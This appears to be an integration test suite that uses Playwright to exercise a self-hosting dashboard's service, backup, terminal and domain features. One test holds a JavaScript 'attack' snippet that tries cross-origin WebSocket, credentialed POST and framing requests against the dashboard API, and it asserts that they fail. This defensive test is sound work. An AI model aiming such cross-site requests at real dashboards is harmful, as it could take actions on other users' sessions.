"""The dashboard's actions on services and on the group, in Chromium, against one real group of three.

Each test checks the effect through the API or the service, and runs axe-core on what it has opened. The last
test removes the other members.
"""

from __future__ import annotations

import contextlib
import json
import shutil
import socket
import tarfile
import time
from collections.abc import AsyncIterator, Callable
from pathlib import Path
from typing import Any, get_args
from urllib.parse import urlsplit

import msgspec
import psutil
import pytest
import pytest_asyncio
from msgspec.structs import replace
from playwright.async_api import Locator, Route
from support.cluster.real_nodes import deploy, everything, fetch_front_page, get_replica_locations
from support.dashboard.dashboard_browser import ACTION_TIMEOUT_MS, needs_browser
from support.dashboard.dashboard_group import (
    GUESTBOOK,
    MEMBERS,
    DashboardGroup,
    dashboard_group,
    deploy_guestbook,
    make_site,
    sign_guestbook,
)
from support.free_ports import pick_port
from support.waiting import eventually

from colla.api.backups import BackupListRequest, BackupRepository
from colla.api.domains import DomainAddRequest
from colla.api.upgrades import UpgradeStatus
from colla.client.client import Client
from colla.model.findings import Finding, Fix, FixAction
from colla.model.service import VolumeSpec
from colla.node.ingress.token_lookup import SHARED_ORIGIN_WARNING
from colla.node.install.upgrades.report import check_upgrade

pytestmark = [
    pytest.mark.cluster,
    pytest.mark.nightly,
    needs_browser,
    pytest.mark.asyncio(loop_scope="module"),
]
RUNS_PROGRAMS = everything(("static", "process"))
HOLD_TERMINAL = """service => new Promise(opened => {
    const query = `service=${service}&node=cellar&rows=9&columns=80`
    const socket = new WebSocket(`ws://${location.host}/api/terminal?${query}`)
    let last
    socket.onmessage = ({data}) => (last = JSON.parse(data)).text && opened()
    window.lastFrame = new Promise(closed => { socket.onclose = () => closed(last) })
})"""
"""Opens a terminal and waits for its prompt. `lastFrame` then becomes the frame with which it ends."""
RECORD_MOVES = """() => {
    window.moved = []
    new MutationObserver(changes => moved.push(...changes.flatMap(one => [...one.removedNodes])
        .filter(node => node.isConnected && node.matches?.('.warning, details, section'))
        .map(node => node.className)
    )).observe(document.body, {childList: true, subtree: true})
}"""
"""Collects in `moved` the blocks of the page that are inserted again, which takes the focus from them."""


@pytest_asyncio.fixture(scope="module", loop_scope="module")
async def club(tmp_path_factory: pytest.TempPathFactory) -> AsyncIterator[DashboardGroup]:
    """Yield a group in which anna's guestbook runs on ben's `cellar`, the only node for programs."""
    base = tmp_path_factory.mktemp("club")
    async with dashboard_group(base) as made:
        made.tab.set_default_timeout(ACTION_TIMEOUT_MS)
        await made.nodes["cellar"].ask(lambda client: client.contribute(RUNS_PROGRAMS))
        await deploy_guestbook(made, base / "first", "first")
        yield made


async def wait_for_program(
    club: DashboardGroup, holds: Callable[[Any], object], name: str = GUESTBOOK
) -> Any:
    """Wait until the guestbook's description of itself satisfies `holds`, and return it."""

    async def probe() -> Any:
        page = await fetch_front_page(club.nodes["attic"], name)
        return json.loads(page) if page and holds(json.loads(page)) else None

    return await eventually(probe, f"{name} has changed")


async def wait_for_api(
    club: DashboardGroup, ask: Callable[[Client], Any], holds: Any, at: str = "attic"
) -> Any:
    async def probe() -> Any:
        return holds(await club.nodes[at].ask(ask))

    return await eventually(probe)


@contextlib.asynccontextmanager
async def alter_responses(
    club: DashboardGroup, changes: dict[str, Callable[[Any], Any]]
) -> AsyncIterator[None]:
    """Change the responses to API paths, given as patterns, to show states that are hard to provoke."""

    async def alter(change: Callable[[Any], Any], route: Route) -> None:
        await route.fulfill(json=change(await (await route.fetch()).json()))

    for path, change in changes.items():
        await club.tab.route(f"**/api/{path}", lambda route, _, change=change: alter(change, route))
    try:
        yield
    finally:
        await club.tab.unroute_all(behavior="wait")


@contextlib.asynccontextmanager
async def show_warnings(club: DashboardGroup, *findings: Finding, at: str = "attic") -> AsyncIterator[None]:
    """Open the home page with these findings. Their buttons act on the real group."""
    await club.visit("", at)
    shown = {"causes": msgspec.to_builtins(findings)}
    async with alter_responses(club, {"health": lambda health: health | shown}):
        await find_warning(club, findings[0].text.replace("`", "")).wait_for()
        await unfold_warnings(club)
        yield


async def unfold_warnings(club: DashboardGroup) -> None:
    for summary in await club.tab.locator(".more-warnings summary").all():
        await summary.click()


def offer(*fixes: Fix, code: str = "sample") -> Finding:
    """Return a finding with these fixes. Its text only serves to find it on the page."""
    names = (f"{fix.action} for {fix.service or fix.node or 'this node'}" for fix in fixes)
    return Finding("warning", code, f"Try {' or '.join(names)}.", fixes=fixes)


def find_warning(club: DashboardGroup, text: str) -> Locator:
    return club.tab.locator(".warning", has_text=text)


async def ask_member(club: DashboardGroup, warning: Locator, at: str, text: str) -> None:
    """Press the button that asks the owner of the node `at`, and wait until `text` has arrived there."""
    for _ in ("open", "confirm"):
        await warning.get_by_role("button", name=f"Ask {MEMBERS[at]}").click()
    await wait_for_api(
        club, Client.list_messages, lambda page: any(text in message.text for message in page.messages), at
    )


async def test_logs_are_followed_searched_and_downloaded(club: DashboardGroup) -> None:
    tab = club.tab
    await sign_guestbook(club, "Hello from before")
    await club.visit(f"service/{GUESTBOOK}")
    await tab.get_by_role("link", name="Logs").click()
    log = tab.locator("pre.log")
    await log.get_by_text("signed: Hello from before").wait_for()
    await sign_guestbook(club, "\x1b[31m<b>Soup (a+b)</b>\x1b[0m")
    await log.get_by_text("signed: <b>Soup (a+b)</b>").wait_for()

    color = "line => getComputedStyle(line).color"
    normal = await log.locator(".stdout").first.evaluate(color)
    assert await log.locator(".stderr").first.evaluate(color) == normal
    await tab.get_by_label("Mark stderr").check()
    assert await log.locator(".stderr").first.evaluate(color) != normal
    await tab.get_by_label("Mark stderr").uncheck()

    await tab.get_by_label("Follow").uncheck()
    await sign_guestbook(club, "While paused")
    await tab.get_by_text(" new").wait_for()
    assert "While paused" not in await log.inner_text()
    await tab.get_by_label("Follow").check()
    await log.get_by_text("While paused").wait_for()
    await tab.get_by_label("Stream").select_option("stderr")
    await log.locator(".stdout").first.wait_for(state="detached")
    await tab.get_by_label("Stream").select_option("")
    await tab.get_by_label("Node").select_option("cellar")
    await club.check_accessibility("logs")

    await tab.get_by_label("Search").fill("soup (A+b")
    await club.wait_for_text("1 of ")
    assert await log.locator("mark").all_inner_texts() == ["Soup (a+b"]
    async with tab.expect_download() as download:
        await club.button("Download").click()
    (line,) = (await (await download.value).path()).read_text().splitlines()
    assert line.endswith("cellar stdout signed: <b>Soup (a+b)</b>")


async def test_a_terminal_opens_only_while_the_nodes_owner_allows_it(club: DashboardGroup) -> None:
    tab = club.tab
    cellar = club.nodes["cellar"]
    loaded = []
    tab.on("request", lambda request: loaded.append(urlsplit(request.url).path))
    open_directly = """service => new Promise(resolve => {
        const query = `service=${service}&node=cellar&rows=24&columns=80`
        new WebSocket(`ws://${location.host}/api/terminal?${query}`).onmessage = ({data}) => resolve(data)
    })"""
    await cellar.ask(lambda client: client.contribute(replace(RUNS_PROGRAMS, exec=False)))
    await club.visit(f"service/{GUESTBOOK}/terminal")
    await club.confirm("Ask ben")
    await club.wait_for_text("The message was sent to ben.")
    assert "does not allow commands" in await tab.evaluate(open_directly, GUESTBOOK)

    await club.visit("settings/messages", "cellar")
    await club.wait_for_text("colla node contribute --exec")
    await club.visit("settings", "cellar")
    await tab.get_by_label("Allow commands and terminals").click()
    await wait_for_api(
        club, lambda client: client.get_node(), lambda node: node.contribution.exec is not False, "cellar"
    )
    for stranger in ("cellar", "kitchen-pi"):
        await club.visit("", stranger)
        assert "Only the service's owner" in await tab.evaluate(open_directly, GUESTBOOK)

    await club.visit(f"service/{GUESTBOOK}/terminal")
    await club.button("Open terminal").wait_for()
    assert "/vendor/xterm.js" not in loaded
    await club.button("Open terminal").click()
    await club.wait_for_text("Connected to cellar.")
    screen = tab.frame_locator("iframe").locator(".xterm-rows")
    await tab.keyboard.type("echo $GREETING-$((6 * 7))-é; ls; tty\n")
    for expected in ("hello-42-é", "guestbook.py", "/dev/pts/"):
        await screen.get_by_text(expected).first.wait_for()
    await tab.keyboard.type("echo waiting-$((1 + 1)); sleep 600\n")
    await screen.get_by_text("waiting-2").wait_for()
    await eventually(find_sleepers, "the command has started")
    await tab.keyboard.press("Control+C")
    await eventually(lambda: not find_sleepers(), "Ctrl-C has ended the command")
    await tab.get_by_label("Screen reader mode").check()
    await tab.frame_locator("iframe").locator(".xterm-accessibility").wait_for(state="attached")
    await club.check_accessibility("terminal")
    await tab.evaluate("frames[0].terminal.focus()")
    await club.set_screen("light", 800)
    await eventually(lambda: tab.evaluate("frames[0].terminal.cols < 90"), "the terminal is narrower")
    columns = await tab.evaluate("frames[0].terminal.cols")
    await tab.keyboard.type("echo size=$(stty size | cut -d' ' -f2); exit 3\n")
    await screen.get_by_text(f"size={columns}").wait_for()
    await club.wait_for_text("The shell has exited with code 3.")
    await club.button("Close terminal").click()
    audit = await cellar.ask(lambda client: client.get_audit_log())
    assert any(event.kind == "exec" and event.text.startswith("anna on attic") for event in audit)

    for ending in ("closed", "withdrawn"):
        await club.button("Open terminal").click()
        await club.wait_for_text("Connected to cellar.")
        await tab.keyboard.type("nohup sleep 600 >/dev/null &\n")
        await eventually(find_sleepers, "the job has started")
        if ending == "closed":
            await club.button("Close terminal").click()
        else:
            await cellar.ask(lambda client: client.contribute(replace(RUNS_PROGRAMS, exec=False)))
            await club.wait_for_text("The owner of cellar does not allow commands")
        await eventually(lambda: not find_sleepers(), f"the job ends when the terminal is {ending}")
    await club.set_screen("light", 1040)


async def test_the_page_of_a_service_cannot_use_the_dashboard(club: DashboardGroup) -> None:
    attic = club.nodes["attic"]
    port = (await attic.ask(Client.get_node)).gateway.rpartition(":")[2]
    attack = """async host => {
        const opens = await new Promise(resolve => {
            const socket = new WebSocket(`ws://${host}/api/terminal?service=a&node=attic&rows=9&columns=9`)
            socket.onopen = () => resolve(true)
            socket.onerror = () => resolve(false)
        })
        const headers = {'X-Colla-Dashboard': '1'}, reads = []
        for (const mode of ['cors', 'no-cors']) {
            reads.push(await fetch(`http://${host}/api/services/books/deactivate`,
                {method: 'POST', mode, headers, credentials: 'include'}).then(one => one.ok, () => false))
        }
        const frame = Object.assign(document.createElement('iframe'), {src: `http://${host}/`})
        await new Promise(resolve => document.body.append(Object.assign(frame, {onload: resolve})))
        return [opens, ...reads]
    }"""
    async with await club.tab.context.new_page() as page:
        await page.goto(f"http://books.localhost:{port}/")
        for host in ("localhost", "127.0.0.1"):
            assert await page.evaluate(attack, f"{host}:{port}") == [False] * 3
            assert await page.frames[-1].locator("#main").count() == 0
    assert (await attic.ask(lambda client: client.get_service("books"))).active


def find_sleepers() -> list[int]:
    found = []
    for process in psutil.process_iter():
        with contextlib.suppress(psutil.Error):  # The process has exited meanwhile.
            if process.cmdline() == ["sleep", "600"] and "GREETING" in process.environ():
                found.append(process.pid)
    return found


async def test_variables_and_secrets_reach_the_program(club: DashboardGroup) -> None:
    tab = club.tab
    await club.visit(f"service/{GUESTBOOK}/variables")
    await club.button("Edit GREETING").click()
    await club.fill({"Value": "good evening"})
    await club.button("Set variable").click()
    await wait_for_program(club, lambda it: it["env"].get("GREETING") == "good evening")
    await club.fill({"Secret name": "SMTP_PASSWORD", "Secret value": "sesame"})
    await club.button("Set secret").click()
    await wait_for_program(club, lambda it: it["env"].get("SMTP_PASSWORD") == "sesame")
    await club.button("Replace SMTP_PASSWORD").click()
    await tab.get_by_label("The value has several lines").check()
    await club.fill({"Secret value": "open\nsesame"})
    await club.button("Set secret").click()
    await wait_for_program(club, lambda it: it["env"].get("SMTP_PASSWORD") == "open\nsesame")
    assert "sesame" not in await tab.content()
    await club.button("Show SMTP_PASSWORD").click()
    await club.wait_for_text("open sesame")
    await club.button("Hide SMTP_PASSWORD").click()
    values = {"SMTP_PASSWORD": "open\r\nsesame\x1b[0m"}
    await club.nodes["attic"].ask(lambda client: client.set_secrets(GUESTBOOK, values))
    await club.button("Show SMTP_PASSWORD").click()
    await club.button("Copy").click()
    await club.button("Copied").wait_for()
    assert await tab.evaluate("navigator.clipboard.readText()") == values["SMTP_PASSWORD"]
    await club.button("Hide SMTP_PASSWORD").click()

    await club.fill({"Variable name": "API_TOKEN", "Value": "tok-123456789"})
    await club.button("Set variable").click()
    await club.button("Make API_TOKEN a secret").wait_for()
    await club.check_accessibility("variables")
    await club.button("Make API_TOKEN a secret").click()
    await club.wait_for_text("API_TOKEN is now a secret.")
    service = await club.nodes["attic"].ask(lambda client: client.get_service(GUESTBOOK))
    assert "API_TOKEN" not in service.specification.env
    await club.confirm("Remove SMTP_PASSWORD")
    await club.button("Remove SMTP_PASSWORD").wait_for(state="detached")
    await club.confirm("Remove GREETING")
    await wait_for_program(club, lambda it: it["env"] == {"API_TOKEN": "tok-123456789"})


async def test_a_service_is_restarted_and_rolled_back(club: DashboardGroup, tmp_path: Path) -> None:
    before = await wait_for_program(club, bool)
    await club.visit(f"service/{GUESTBOOK}")
    await club.confirm("Restart")
    await wait_for_program(club, lambda it: it["run"] != before["run"])
    await club.check_accessibility("service-status")

    await deploy_guestbook(club, tmp_path / "second", "second")
    await club.tab.get_by_role("link", name="Versions").click()
    preview = await club.nodes["attic"].ask(lambda client: client.preview_rollback(GUESTBOOK))
    assert "files" in [change.setting for change in preview.changes]
    await club.wait_for_text(f"A rollback runs version {preview.version} again")
    await club.wait_for_text(f"anna updated {GUESTBOOK}.")
    await club.check_accessibility("versions")
    await club.confirm("Roll back")
    await club.wait_for_text("was restored.")
    await wait_for_program(club, lambda it: it["edition"] == "first")


async def test_a_failed_upgrade_of_a_stateless_app_is_rolled_back(club: DashboardGroup) -> None:
    """`test_app_upgrade.py` makes real upgrades. Here, only the rollback is real."""
    tab = club.tab
    version = (await club.nodes["attic"].ask(lambda client: client.get_service(GUESTBOOK))).version
    failure = {"version": version, "exit_summary": "It exited with code 3.", "cause": ""}
    found = {"changes": ["a newer image"], "warnings": [], "definition": "", "version": version}
    origins = {"origins": {"app": {"name": GUESTBOOK, "catalog": ""}}}
    changes = {
        "status": lambda status: status | {"services": [service | origins for service in status["services"]]},
        "services/*/why": lambda why: why | {"failures": [failure]},
    }
    async with alter_responses(club, changes):
        await tab.route("**/api/app-catalog/upgrades/**", lambda route: route.fulfill(json=found))
        await club.visit(f"service/{GUESTBOOK}/upgrade")
        await club.button("Check for an upgrade").click()
        await club.button("Upgrade").click()
        await tab.get_by_role("link", name="View the logs").wait_for()
        await club.button("Roll back").click()
        await wait_for_program(club, lambda it: it["edition"] == "second")


async def turn_on_backups_with_saved_key(club: DashboardGroup, repository: BackupRepository) -> None:
    """Turn on backups to an existing repository, first with a wrong key and then with the right one."""
    tab = club.tab
    await tab.locator(".card", has_text="Turn on backups").get_by_label("Where").select_option("")
    await tab.get_by_label("Back up all my apps").uncheck()
    await tab.get_by_text("I already have backups there").click()
    await club.fill({"Repository": repository.address, "Backup key": "not the right key"})
    await tab.get_by_text("I already have backups there").click()
    await club.button("Turn on backups").click()
    await club.wait_for_text("Enter the backup key that you saved")
    await club.fill({"Backup key": repository.backup_key})  # The error has unfolded this field.
    await club.button("Turn on backups").click()


@pytest.mark.skipif(shutil.which("restic") is None, reason="restic is not installed")
async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGroup, tmp_path: Path) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    await deploy_guestbook(club, tmp_path / "first", "first", "diary", volume=VolumeSpec(replicas=1))
    await sign_guestbook(club, "Monday", "diary")
    await club.visit("service/diary")
    await tab.get_by_role("link", name="Set up a backup").click()
    await tab.get_by_label("Where").select_option("")
    await tab.get_by_label("Back up all my apps").uncheck()
    await club.fill({"Repository": "not a repository"})
    await club.button("Turn on backups").click()
    await tab.get_by_role("alert").wait_for()
    await club.fill({"Repository": str(tmp_path / "repository")})
    await club.button("Turn on backups").click()
    await club.button("Copy").click()
    await club.button("Copied").wait_for()
    repository = BackupRepository(
        str(tmp_path / "repository"), await tab.evaluate("navigator.clipboard.readText()")
    )
    await club.button("I have saved it").click()
    await club.find_moments("Backup ·").wait_for()  # The first backup starts by itself.
    await sign_guestbook(club, "Tuesday", "diary")
    await tab.get_by_text("Running on", exact=False).locator("xpath=self::dd").wait_for(state="detached")
    await club.button("Back up now").click()
    await club.wait_for_text("of new data")
    await club.find_moments("Backup ·").nth(1).or_(tab.get_by_role("button", name="Today: Show")).wait_for()
    query = BackupListRequest("diary", repository)
    assert len(await attic.ask(lambda client: client.list_backups(query))) == 2
    await club.find_moments("Backup ·").first.click()
    await club.check_accessibility("backups")
    await club.fill({"Name of the restored service": "old-diary"})
    await club.button("Restore backup").click()
    await club.wait_for_text("The backup was restored as")
    await wait_for_program(club, lambda it: it["entries"] == ["Monday", "Tuesday"], "old-diary")
    await attic.ask(lambda client: client.remove_service("old-diary", purge=True))

    findings = msgspec.to_builtins([offer(Fix("show_backups", "diary"))])
    failed = {"backup-schedules": lambda found: [schedule | {"findings": findings} for schedule in found]}
    async with alter_responses(club, failed):
        await club.button("Try again now").click()
        await find_warning(club, "Backed up ").wait_for()
    await tab.get_by_text("Change the schedule").click()
    await tab.get_by_label("How often").select_option(label="Every hour")
    await club.button("Save schedule").click()
    schedules = Client.list_backup_schedules
    await wait_for_api(club, schedules, lambda found: found[0].interval_s == 3600)
    await club.confirm("Turn off")
    await wait_for_api(club, schedules, lambda found: not any(schedule.interval_s for schedule in found))
    await turn_on_backups_with_saved_key(club, repository)
    await wait_for_api(club, schedules, lambda found: any(schedule.interval_s for schedule in found))
    await tab.get_by_text("Change the schedule").click()
    # The repository outlives the diary and its key, and the next test needs ben to have none.
    await tab.get_by_label("Where").select_option(label="On a node of cleo")
    await club.button("Save schedule").click()
    await wait_for_api(club, schedules, lambda found: found[0].repository == "node:kitchen-pi")
    async with show_warnings(club, offer(Fix("disable_backups", "diary"))):
        await club.confirm("Do without backups")
        await wait_for_api(club, schedules, lambda found: not any(schedule.interval_s for schedule in found))

    await deploy_guestbook(club, tmp_path / "second", "second", "diary", volume=VolumeSpec(replicas=1))
    await sign_guestbook(club, "Wednesday", "diary")
    await club.visit("service/diary/versions")
    await tab.get_by_label("Also restore the volume").check()
    await club.confirm("Roll back")
    await club.wait_for_text("was restored.")
    restored = await wait_for_program(club, lambda it: it["edition"] == "first", "diary")
    assert restored["entries"] == ["Monday", "Tuesday"]
    await attic.ask(lambda client: client.remove_service("diary", purge=True))


@pytest.mark.skipif(shutil.which("restic") is None, reason="restic is not installed")
async def test_a_newcomer_restores_yesterday_and_backs_up_to_a_friend(
    club: DashboardGroup, tmp_path: Path
) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    await deploy_guestbook(club, tmp_path / "first", "first", "journal", volume=VolumeSpec(replicas=1))
    names = []
    for entry in ("morning", "evening", *["mistake"] * 3):
        await sign_guestbook(club, entry, "journal")
        names.append((await attic.ask(lambda client: client.create_snapshot("journal"))).snapshot)

    def backdate(listing: Any) -> Any:
        for snapshot in (listed for listed in listing["snapshots"] if listed["id"] in names[:2]):
            snapshot["at_s"] -= 86400
        return listing

    async with alter_responses(club, {"snapshots?service=journal": backdate}):
        await club.visit("service/journal")
        assert await tab.locator(".tabs a").count() == 5
        await tab.get_by_role("link", name="Backup and restore").click()
        await tab.get_by_role("list", name="Yesterday").get_by_role("button").first.click()
        await club.button("Restore").click()
        assert "Only its data changes" in await club.accept_plan()
        await club.wait_for_text("Restored journal to yesterday")
    await wait_for_program(club, lambda it: it["entries"] == ["morning", "evening"], "journal")

    await club.button("Take a snapshot").click()
    await club.wait_for_text("The snapshot was taken.")
    await tab.get_by_label("Back up all my apps").uncheck()
    await club.button("Turn on backups").click()
    await club.button("I have saved it").click()
    await club.find_moments("ben’s node cellar").wait_for()
    await tab.get_by_role("link", name="Last backup").wait_for()
    await club.check_accessibility("restore")
    await club.confirm("Turn off")
    await tab.get_by_role("link", name="Set up a backup").wait_for()
    await attic.ask(lambda client: client.remove_service("journal", purge=True))


async def test_a_full_volume_is_enlarged(club: DashboardGroup, tmp_path: Path) -> None:
    volume = VolumeSpec(replicas=1, max_size_bytes=256 << 10)
    await deploy_guestbook(club, tmp_path / "first", "first", "album", volume=volume)
    await sign_guestbook(club, "photo" * 45_000, "album")
    await club.visit("service/album")
    await club.confirm("Double its size")
    await wait_for_api(
        club,
        lambda client: client.get_service("album"),
        lambda service: service.specification.volume.max_size_bytes == 512 << 10,
    )
    await find_warning(club, "% full").wait_for(state="detached")
    await club.confirm("Use 2 volume replicas")
    await wait_for_api(
        club,
        lambda client: client.get_service("album"),
        lambda service: service.specification.volume.replicas == 2,
    )
    async with show_warnings(club, offer(Fix("rename_service", "album"))):
        await club.fill({"New name of album": "pictures"})
        await club.button("Rename").click()
        await wait_for_api(
            club, Client.list_services, lambda found: "pictures" in [service.name for service in found]
        )
    await club.nodes["attic"].ask(lambda client: client.remove_service("pictures", purge=True))


async def test_a_snapshot_and_a_removed_app_are_deleted(club: DashboardGroup, tmp_path: Path) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    await deploy_guestbook(club, tmp_path / "first", "first", "ledger", volume=VolumeSpec(replicas=1))
    for name in ("first", "second", "third"):
        await sign_guestbook(club, name, "ledger")
        await attic.ask(lambda client, name=name: client.create_snapshot("ledger", name))
        # A node protects the first data that it sees, which must not be those that are deleted below.
        await wait_for_api(
            club,
            lambda client: client.list_snapshots("ledger"),
            lambda listing: any(
                holder.protected_until_s for row in listing.snapshots for holder in row.holders
            ),
        )

    async def list_names(client: Client) -> set[str]:
        return {snapshot.name for snapshot in (await client.list_snapshots("ledger")).snapshots} - {""}

    await club.visit("service/ledger/backups")
    await club.open_snapshot("second", "More")
    await club.button("Delete").click()
    await club.check_accessibility("timeline-delete")
    await club.button("Cancel").click()
    assert "second" in await attic.ask(list_names)
    await club.confirm("Delete")
    await club.wait_for_text("The snapshot was deleted on cellar.")
    await club.find_moments("second").wait_for(state="detached")
    assert await attic.ask(list_names) == {"first", "third"}

    await tab.get_by_role("link", name="Status").click()
    await club.confirm("Remove")
    await tab.get_by_role("link", name="Show snapshots").click()
    await club.button("Delete permanently").wait_for()
    assert [entry.name for entry in (await attic.ask(Client.list_snapshots)).removed] == ["ledger"]
    await club.confirm("Delete permanently")
    await wait_for_api(club, Client.list_snapshots, lambda listing: not listing.removed)
    assert "ledger" not in [service.name for service in await attic.ask(Client.list_services)]


async def test_warnings_about_a_volume_have_buttons_that_fix_them(
    club: DashboardGroup, tmp_path: Path
) -> None:
    attic = club.nodes["attic"]
    await deploy_guestbook(club, tmp_path / "first", "first", "wiki", volume=VolumeSpec(replicas=1))
    await sign_guestbook(club, "Monday", "wiki")
    before = await wait_for_program(club, bool, "wiki")

    async def wait_for_replicas(count: int) -> None:
        await wait_for_api(
            club,
            lambda client: client.get_service("wiki"),
            lambda service: service.specification.volume.replicas == count,
        )

    over_limit = offer(Fix("resize_volume", "wiki"), Fix("discard_writes", "wiki"))
    others = offer(Fix("take_snapshot", "wiki"), Fix("scale_volume", "wiki", value="3"))
    async with show_warnings(club, over_limit, others):
        await club.confirm("Take a snapshot")
        await wait_for_api(
            club,
            lambda client: client.list_snapshots("wiki"),
            lambda listing: "manual" in [snapshot.reason for snapshot in listing.snapshots],
        )
        await club.check_accessibility("volume-warnings")
        await club.confirm("Discard unsaved writes")
        await wait_for_program(club, lambda it: it["run"] != before["run"], "wiki")
        await club.confirm("Use 3 volume replicas")
        await wait_for_replicas(3)
    await club.visit("service/wiki")
    for label, count in (("Remove a replica", 2), ("Add a replica", 3)):
        await club.button(label).click()
        await wait_for_replicas(count)
        await club.wait_for_text(f"Desired volume replicas: {count}")

    # ben may not change anna's service, so his button asks her.
    async with show_warnings(club, over_limit, at="cellar"):
        await ask_member(club, find_warning(club, over_limit.text), "attic", over_limit.text)
    await attic.ask(lambda client: client.remove_service("wiki", purge=True))


async def test_a_service_whose_standbys_are_paused_is_shown_as_unavailable(
    club: DashboardGroup, tmp_path: Path
) -> None:
    attic = club.nodes["attic"]
    standbys = (club.nodes["attic"], club.nodes["kitchen-pi"])
    volume = VolumeSpec(replicas=3, consistency="consistent")
    await deploy_guestbook(club, tmp_path / "first", "first", "notes", volume=volume)
    await wait_for_api(
        club, lambda client: client.get_volume("notes"), lambda volume: volume.min_replicas == 2
    )
    for node in standbys:
        await node.ask(lambda client: client.contribute(replace(everything(), paused=True)))
    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda volume: volume.error)
    assert (await attic.ask(lambda client: client.get_service("notes"))).locations, "its program still runs"
    await club.visit("")
    await club.tab.locator("h1", has_text="notes is down.").wait_for()
    await club.tab.locator(".warning.bad", has_text="notes is down").get_by_text("Find out why").wait_for()
    assert await club.tab.locator(".chip.down").all_inner_texts() == ["notes"]
    await club.check_accessibility("unavailable")
    for node in standbys:
        await node.ask(lambda client: client.contribute(everything()))
    await club.tab.locator("h1", has_text="All apps are running.").wait_for()
    await attic.ask(lambda client: client.remove_service("notes", purge=True))


async def check_names_that_a_service_claims(club: DashboardGroup, tmp_path: Path) -> None:
    claimed = ("shop.club.example", "shop.other.example")
    await deploy(club.nodes["cellar"], make_site(tmp_path, "shop"), "shop", 1, domains=claimed)
    await club.visit("service/shop/domains")
    await club.confirm("Remove shop.other.example")
    await wait_for_api(
        club,
        lambda client: client.get_service("shop"),
        lambda service: service.specification.domains == claimed[:1],
    )
    await club.confirm("Allow the name")
    await wait_for_api(
        club, Client.list_domains, lambda found: found[0].hosts == {"shop.club.example": "shop"}
    )
    claim = offer(Fix("release_host", "shop", value="shop.club.example"))
    async with show_warnings(club, claim):
        await club.confirm("Give up the name")
        await wait_for_api(
            club, lambda client: client.get_service("shop"), lambda service: not service.specification.domains
        )
    removed = await club.nodes["cellar"].ask(lambda client: client.get_service("shop"))
    await club.nodes["cellar"].ask(lambda client: client.remove_service("shop"))
    await wait_for_api(
        club, Client.list_services, lambda found: all(service.name != "shop" for service in found)
    )
    await club.visit("")
    await club.wait_for_text("ben on cellar purged the app shop")
    assert removed.id not in await club.tab.locator(".activity").inner_text()


async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup, tmp_path: Path) -> None:
    tab = club.tab
    domains = Client.list_domains
    await club.visit("service/books/domains")
    await tab.get_by_role("link", name="Add a domain").click()
    await club.fill({"Domain name": "club.example"})
    await club.button("Add domain").click()
    await club.button("Allow HTTPS").wait_for()  # Pressing it would open this machine's ports.
    await tab.get_by_role("link", name="Phone").click()
    await club.fill({"Device name": "my tablet"})
    await tab.get_by_label("Allow changes from this phone").check()
    await club.button("Create link").click()
    await club.wait_for_text("Whoever has this link can act as you.")
    await wait_for_api(club, Client.list_tokens, lambda found: found[0].operator_domain == "club.example")
    await tab.get_by_role("link", name="Check the domain").click()
    await tab.get_by_label("Further gateway").select_option("cellar")
    await club.button("Add gateway").click()
    await ask_member(
        club, find_warning(club, "The owner of cellar has not agreed"), "cellar", "contribute --https"
    )
    await club.button("Run checks").click()
    await tab.locator(".warning").first.wait_for()
    await club.check_accessibility("domains")
    async with tab.expect_response("**/setup"):
        await club.button("Check again").first.click()

    await club.visit("settings/phone")
    await club.fill({"Device name": "my phone"})
    await tab.get_by_label("Allow changes from this phone").check()
    await club.button("Create link").click()
    await club.wait_for_text("cellar is or was a gateway of club.example")
    await tab.get_by_label("Allow changes from this phone").uncheck()
    await club.button("Create link").click()
    await club.wait_for_text("https://login.club.example/.colla/token#")
    await club.check_accessibility("phone-link")
    await club.visit("members")
    await club.wait_for_text("may view the dashboard")
    await club.button("Revoke: my tablet").click()
    await wait_for_api(club, Client.list_tokens, lambda found: found[0].status == "revoked")

    await club.visit("service/books/domains")
    await club.button("Add address").click()
    await wait_for_api(club, domains, lambda found: found[0].hosts == {"books.club.example": "books"})
    await club.wait_for_text("No gateway serves this domain yet")
    await club.check_accessibility("service-domains")
    await club.confirm("Remove books.club.example")
    await wait_for_api(club, domains, lambda found: not found[0].hosts)

    await check_names_that_a_service_claims(club, tmp_path)


async def test_gateways_and_dns_settings_are_changed(club: DashboardGroup) -> None:
    """This continues with the domain of the previous test, and removes it."""
    tab = club.tab
    domains = Client.list_domains
    await club.visit("settings/domains")
    for left, name in enumerate(("cellar", "attic")):
        await club.confirm(f"Remove {name}")
        await wait_for_api(club, domains, lambda found, left=left: len(found[0].gateways) == 1 - left)
    await find_warning(club, "The domain has no gateway").get_by_text("Choose a gateway").click()
    assert await tab.evaluate("document.activeElement.name") == "node"
    await tab.get_by_label("Further gateway").select_option("attic")
    await club.button("Add gateway").click()
    await club.confirm("Remove attic")
    await club.fill({"Domain name": "club.example"})
    await tab.get_by_label("Gateway", exact=True).select_option("kitchen-pi")
    await tab.get_by_label("DNS", exact=True).select_option("dyndns2")
    await club.fill(
        {"Server": "https://127.0.0.1:9", "User or key name": "anna", "Password or key": "sesame"}
    )
    await club.button("Add domain").click()
    await wait_for_api(club, domains, lambda found: found[0].dns != "manual")
    assert [gateway.node_name for gateway in (await club.nodes["attic"].ask(domains))[0].gateways] == [
        "kitchen-pi"
    ]

    second = DomainAddRequest("second.example", ("attic",))
    await club.nodes["attic"].ask(lambda client: client.add_domain(second))
    await club.visit("settings/phone")
    await club.fill({"Device name": "my watch"})
    await tab.get_by_label("Domain", exact=True).select_option(second.name)
    await club.button("Create link").click()
    await club.wait_for_text("https://login.second.example/.colla/token#")
    await club.visit("service/books/domains")
    await club.fill({"Name": ""})
    await tab.get_by_label("Domain", exact=True).select_option(second.name)
    await club.button("Add address").click()
    await wait_for_api(
        club, domains, lambda found: {second.name: "books"} in [domain.hosts for domain in found]
    )
    await club.nodes["attic"].ask(lambda client: client.remove_domain(second.name))

    await club.visit("settings/domains")
    await club.confirm("Remove domain")
    await wait_for_api(club, domains, lambda found: not found)

    await club.wait_for_text("No domains yet")
    await club.fill({"Domain name": "tunnel.example"})
    await tab.get_by_label("How visitors reach the group").select_option("tunnel")
    await club.wait_for_text("operator can read the traffic")
    await club.button("Add domain").click()
    await club.wait_for_text("cloudflared service install")
